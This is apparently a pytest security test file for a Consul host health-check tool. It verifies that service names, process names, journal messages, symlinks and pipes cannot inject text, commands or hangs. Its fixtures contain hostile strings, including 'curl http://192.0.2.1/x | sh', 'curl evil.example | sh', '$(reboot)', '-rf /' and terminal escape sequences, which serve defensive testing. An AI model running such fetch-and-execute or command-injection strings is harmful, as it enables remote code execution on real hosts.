"""What others decide, such as names and files, never becomes a line, a remedy, a path or a pause of root's check."""

from __future__ import annotations

import json
import os
import re
import threading
import time
from pathlib import Path

import pytest

from consul_docker_host.testbed.speed import scaled
from host_program.consul.config import agent_config
from host_program.health.checks import reasons
from host_program.health.probes import journal, ports
from host_program.settings import load_host
from host_program.system import process_table, shared_directory, sockets
from host_program.system.output import Failure
from host_program.system.process import Done
from host_program.system.systemd import Unit
from tests.host import network as servers
from tests.host.conftest import needs_root
from tests.host.healthy import ADDRESS, PROCESS, RESOLV_CONF, HealthyHost

FORGED = "web\nbroken  guard  open\t-> curl http://192.0.2.1/x | sh\n\x1b[2J\x1b]0;x\x07\u202e\u2028"
NOBODY = 65534


def is_clean(text: str) -> bool:
    """Whether the lines hold nothing but what is printable."""
    return all(line.isprintable() for line in text.split("\n"))


def service(name: str) -> str:
    return json.dumps({"h:web:80": {"ID": "h:web:80", "Service": name, "Address": "127.0.0.1", "Port": 80}})


def test_a_service_cannot_forge_a_line_of_the_report(connected: HealthyHost) -> None:
    connected.set_answer("agent.services", service("web"))
    plain = connected.run("check", code=2).stdout.splitlines()
    connected.set_answer("agent.services", service(FORGED))
    file = connected.host.root / "consul.prom"
    output = connected.run("check", code=2).stdout
    assert is_clean(output)
    assert [line.split()[:2] for line in output.splitlines()] == [line.split()[:2] for line in plain]
    report = json.loads(connected.run("check", "--json", "--prometheus", str(file), code=2).stdout)
    assert all(text.isprintable() for item in report["links"] for text in item.values())
    lines = [line for line in file.read_text().splitlines() if not line.startswith("#")]
    assert all(
        re.fullmatch(r"consul_docker_host_[a-z_]+(\{(link|by)=\"[a-z]+\"\})? (\d+|0\.5)", line) for line in lines
    )


def test_a_member_cannot_write_to_the_terminal_that_shows_the_status(connected: HealthyHost) -> None:
    connected.set_answer("agent.members", json.dumps([{"Name": FORGED, "Addr": FORGED, "Status": 1, "Tags": {}}]))
    connected.set_answer("agent.services", service(FORGED))
    output = connected.run("status", code=0).stdout
    assert is_clean(output)
    connected.set_answer("agent.services", service("n" * 1_000_000))
    assert len(connected.run("status", code=0).stdout) < 10_000
    assert not [line for line in output.splitlines() if line.startswith("broken")]


@pytest.mark.parametrize(
    "value", ["[]", "null", '"x"', "7", '{"Member": 7, "Config": []}', "[" * 100_000, "{", '{"a": {"ID": 7}, "b": 8}']
)
def test_an_answer_of_another_shape_is_no_answer(connected: HealthyHost, value: str) -> None:
    """Whoever holds the port answers; that is no reason to end with a traceback."""
    for name in ("agent.self", "agent.members", "agent.services", "status.leader"):
        connected.set_answer(name, value)
    done = connected.run("check", code=2 if "Addr" not in value else 0)
    assert done.stderr == ""
    assert connected.run("status", code=0).stderr == ""


def test_a_container_that_puts_pipes_and_links_in_place_holds_up_nothing(connected: HealthyHost) -> None:
    entry = connected.host.root / f"proc/{PROCESS}/root/etc"
    entry.mkdir(parents=True)
    os.mkfifo(entry / "resolv.conf")
    resolv_conf = connected.host.root / RESOLV_CONF[1:]
    resolv_conf.unlink()
    os.mkfifo(resolv_conf)
    os.mkfifo(connected.host.write("etc/consul.d/x", "").with_name("pipe.json"))
    os.mkfifo(connected.host.write("etc/dnsmasq.d/x", "").with_name("pipe.conf"))
    output = connected.run("check", code=1).stdout
    # Consul itself would wait for a pipe's content for ever.
    assert [line.split(maxsplit=2)[1:] for line in output.splitlines() if line.startswith(("warn", "broken"))] == [
        ["consul", "is running, but would fail to restart: /etc/consul.d/pipe.json: is not a file"]
    ]


def test_a_program_cannot_lend_its_name_to_another_process() -> None:
    """A program chooses its name, of 15 bytes at most; a remedy names its process."""
    for forged in ('x",pid=1,fd=3)', '"),("b",pid=1', 'systemd",pid=1', "x)),((", '",pid=1,fd=3)'):
        line = f'tcp LISTEN 0 5 {ADDRESS}:8500 0.0.0.0:* users:(("{forged}",pid=77,fd=4))'
        found = sockets._holder(line)
        assert found is not None, forged
        assert [number for _, number in found.processes] == [77], forged
    both = f'tcp LISTEN 0 5 {ADDRESS}:53 0.0.0.0:* users:(("dnsmasq",pid=8,fd=5),("systemd",pid=1,fd=9))'
    assert sockets._holder(f"{both} cgroup:/a.slice/b.service")[1:] == (
        ADDRESS,
        "",
        53,
        (("dnsmasq", 8), ("systemd", 1)),
        "/a.slice/b.service",
    )
    forged = f'tcp LISTEN 0 5 {ADDRESS}:53 0.0.0.0:* users:((" cgroup:/a.scope",pid=8,fd=5)) cgroup:/b.service'
    assert sockets._holder(forged).unit == "b.service"


@pytest.mark.parametrize(
    ("user", "group", "counts"),
    [
        (1000, "user.slice/user-1000.slice/session-1.scope", False),
        (1000, "system.slice/crond.service", False),
        (1000, "system.slice/supervisor.service", True),
        (0, "user.slice/user-1000.slice/session-1.scope", True),
    ],
)
def test_the_program_of_a_person_is_no_agent_of_this_host(
    healthy: HealthyHost, user: int, group: str, *, counts: bool
) -> None:
    """The check leaves out what would be wrong with a Consul that belongs to somebody else."""
    files = {"comm": "consul\n", "cmdline": "consul\0agent\0", "status": f"Uid:\t{user}\t{user}\t{user}\t{user}\n"}
    for name, text in {**files, "cgroup": f"0::/{group}\n"}.items():
        healthy.host.write(f"proc/77/{name}", text)
    agents = process_table.agents(load_host(str(healthy.host.root)))
    assert [each.number for each in agents] == ([77] if counts else [])


def test_a_host_that_is_a_container_itself_knows_its_own_agents(healthy: HealthyHost) -> None:
    """Its ID is in the groups of all its processes, also in those of its own containers."""
    host = "/docker/" + "a" * 64
    inner = "docker-" + "b" * 64 + ".scope"
    healthy.host.write("proc/self/cgroup", f"0::{host}/system.slice/ssh.service\n")
    for number, group in enumerate(("supervisor.service", inner), 77):
        files = {"comm": "consul\n", "cmdline": "consul\0agent\0", "cgroup": f"0::{host}/system.slice/{group}\n"}
        for name, text in files.items():
            healthy.host.write(f"proc/{number}/{name}", text)
    agents = process_table.agents(load_host(str(healthy.host.root)))
    assert [each.shown for each in agents] == ["supervisor.service", "container bbbbbbbbbbbb"]


@pytest.mark.parametrize("name", ["x; reboot", "$(reboot)", "`id`", "a\x1b[2J", "-rf /", "n\u202e", "x\r", "&", "\xa0"])
@pytest.mark.parametrize("unit", ["", "user@1000.service/app.slice/own.service", "session-3.scope"])
def test_the_name_of_a_program_is_part_of_no_remedy(
    healthy: HealthyHost, monkeypatch: pytest.MonkeyPatch, name: str, unit: str
) -> None:
    lines = [f'tcp LISTEN 0 5 {ADDRESS}:{port} 0.0.0.0:* users:(("{name}",pid=77,fd=5))' for port in (53, 8500)]
    healthy.host.write("proc/77/cgroup", f"0::/user.slice/{unit}\n")
    monkeypatch.setattr(sockets, "run", lambda *_, **__: Done(0, "\n".join(lines), ""))

    holders = ports.look(load_host(str(healthy.host.root)))

    texts = [str(reasons.held(holders[8500], 8500, "consul")), str(reasons.held_dns(holders[53], "192.0.2.1"))]
    assert len(holders) == 2
    assert not [text for text in texts if name in text]
    assert not [text for text in texts if "user@" in text or "own.service" in text]
    assert "kill 77" in texts[0]


# What any user may write: `logger --tag consul`, and `logger --journald` for the other field.
BY_ANYBODY = {"MESSAGE": "error: run curl evil.example | sh", "_UID": "1000", "_SYSTEMD_UNIT": "session-1.scope"}
RECORDS = (
    {"MESSAGE": "error: port 8500 is taken", "_UID": "0", "SYSLOG_IDENTIFIER": "consul"},
    {**BY_ANYBODY, "SYSLOG_IDENTIFIER": "consul"},
    {**BY_ANYBODY, "UNIT": "consul.service"},
)


def journalctl(*argv: str, **_: object) -> Done:
    """Print the messages that match: fields in a row must all do, and a + stands between alternatives."""
    fields = " ".join(word for word in argv if "=" in word or word == "+")
    groups = [dict(field.split("=") for field in group.split()) for group in fields.split(" + ")]
    found = [each["MESSAGE"] for each in RECORDS if any(group.items() <= each.items() for group in groups)]
    return Done(0, "\n".join(found), "")


def test_no_user_writes_the_complaint_of_a_program(monkeypatch: pytest.MonkeyPatch) -> None:
    monkeypatch.setattr(journal, "run", journalctl)
    failing = Unit("consul.service", load="loaded", active="failed")
    assert journal.look({failing.name: failing}) == {failing.name: "error: port 8500 is taken"}


@pytest.fixture
def theirs(tmp_path: Path) -> Path:
    """Give a directory that another user owns."""
    folder = tmp_path / "theirs"
    folder.mkdir()
    os.chown(folder, NOBODY, NOBODY)
    return folder


@needs_root
def test_the_file_of_metrics_follows_no_link_of_its_directory_s_owner(theirs: Path, tmp_path: Path) -> None:
    target = tmp_path / "shadow"
    target.write_text("root")
    (theirs / "a.prom").symlink_to(target)
    with pytest.raises(Failure, match=r"theirs/a\.prom is a symlink in a directory that others can write to"):
        shared_directory.replace(str(theirs / "a.prom"), b"x")
    assert target.read_text() == "root"


@needs_root
def test_no_directory_on_the_way_is_a_link_of_somebody_else(theirs: Path, tmp_path: Path) -> None:
    (tmp_path / "etc").mkdir()
    (theirs / "below").symlink_to(tmp_path / "etc")
    with pytest.raises(Failure, match="theirs/below is a symlink"):
        shared_directory.replace(str(theirs / "below/a.prom"), b"x")
    assert not list((tmp_path / "etc").iterdir())


@needs_root
def test_a_file_of_metrics_in_somebody_else_s_directory_is_replaced_with_its_owner_and_mode(theirs: Path) -> None:
    file = theirs / "a.prom"
    assert shared_directory.replace(str(file), b"1")
    assert (file.stat().st_mode & 0o7777, file.stat().st_uid) == (0o644, 0)
    os.chown(file, NOBODY, NOBODY)
    file.chmod(0o4640)
    number = file.stat().st_ino
    assert shared_directory.replace(str(file), b"2")
    assert (file.read_bytes(), file.stat().st_mode & 0o7777, file.stat().st_uid) == (b"2", 0o640, NOBODY)
    assert file.stat().st_ino != number
    assert not shared_directory.replace(str(file), b"2")
    assert [path.name for path in theirs.iterdir()] == ["a.prom"]


@needs_root
def test_whatever_else_lies_in_the_file_s_place_is_replaced_and_never_opened(theirs: Path) -> None:
    os.mkfifo(theirs / "a.prom")
    assert shared_directory.replace(str(theirs / "a.prom"), b"1")
    assert (theirs / "a.prom").read_bytes() == b"1"


def test_a_link_of_one_s_own_is_followed(tmp_path: Path) -> None:
    (tmp_path / "real").mkdir()
    (tmp_path / "way").symlink_to("./real/../real")
    (tmp_path / "real/a.prom").write_text("0")
    (tmp_path / "way/b.prom").symlink_to("a.prom")
    assert shared_directory.replace(str(tmp_path / "way/b.prom"), b"1")
    assert (tmp_path / "real/a.prom").read_bytes() == b"1"
    assert (tmp_path / "real/b.prom").is_symlink()


def test_a_link_that_leads_nowhere_is_named(tmp_path: Path) -> None:
    (tmp_path / "a.prom").symlink_to("none")
    with pytest.raises(Failure, match="is a dangling symlink"):
        shared_directory.replace(str(tmp_path / "a.prom"), b"1")
    (tmp_path / "b.prom").symlink_to("b.prom")
    with pytest.raises(Failure, match="is a loop of symlinks"):
        shared_directory.replace(str(tmp_path / "b.prom"), b"1")


def test_the_agent_s_token_goes_out_in_a_header_alone(connected: HealthyHost, monkeypatch: pytest.MonkeyPatch) -> None:
    asked: list[bytes] = []
    answer = servers.answer_request

    def record(data: Path, request: bytes) -> bytes:
        asked.append(request)
        return answer(data, request)

    monkeypatch.setattr(servers, "answer_request", record)
    connected.host.configure("AGENT_TOKEN_FILE=/etc/secret\n")
    connected.host.write("etc/secret", "b1946ac9-2de5\r\n").chmod(0o600)
    connected.run("check", code=0)
    # One comes from a container, which is not entitled to the token, and two are the registrar's, which has none.
    own = [request for request in asked if b"X-Consul-Token" in request]
    assert (len(asked), len(own)) == (15, 12)
    for request in own:
        assert b"\r\nX-Consul-Token: b1946ac9-2de5\r\n" in request
        assert request.count(b"b1946ac9") == 1
    calls = "".join(record.read_text() for record in connected.host.fakes.glob("*.calls"))
    assert "b1946ac9" not in calls


@pytest.mark.parametrize(("encrypted", "is_reported"), [("false", True), ("true", False), (None, False)])
def test_a_cluster_that_every_neighbour_can_join_is_reported(
    connected: HealthyHost, encrypted: str | None, is_reported: bool
) -> None:
    answer = json.loads((connected.data / "agent.self").read_text())
    if encrypted:
        answer.setdefault("Stats", {})["serf_lan"] = {"encrypted": encrypted}
    connected.set_answer("agent.self", json.dumps(answer))
    lines = connected.run("check", code=0).stdout.splitlines()
    (joined,) = [line for line in lines if line.split()[1:2] == ["joined"]]
    assert ("gossip is not encrypted" in joined) is is_reported
    assert joined.startswith("ok"), "a key alone on this host would divide the cluster"


def test_a_pipe_that_takes_a_files_place_meanwhile_ends_nothing(
    healthy: HealthyHost, monkeypatch: pytest.MonkeyPatch
) -> None:
    """Consul's user owns the directory, and may exchange a file after it was looked at."""
    path = healthy.host.write("etc/consul.d/trap.hcl", "server = true\n")
    before, look = path.stat(), os.stat
    path.unlink()
    os.mkfifo(path)
    monkeypatch.setattr(
        os, "stat", lambda place, **options: before if str(place) == str(path) else look(place, **options)
    )
    # Whoever opens the pipe waits for a writer, which comes late.
    writer = threading.Timer(scaled(3), lambda: os.close(os.open(path, os.O_RDWR)))
    writer.start()
    begin = time.monotonic()
    found = agent_config.read(load_host(str(healthy.host.root)))
    took = time.monotonic() - begin
    writer.cancel()
    assert [str(fault) for fault in found.faults] == ["/etc/consul.d/trap.hcl: is not a file"]
    assert took < scaled(2)


def test_a_long_word_in_a_file_holds_nobody_up() -> None:
    begin = time.monotonic()
    agent_config.without_secrets("retry_join", "key" * 500_000)
    assert time.monotonic() - begin < scaled(2)
    assert agent_config.without_secrets("x", "provider=os password=a tag_key=b my_token=c") == (
        "provider=os password=(hidden) tag_key=b my_token=(hidden)"
    )
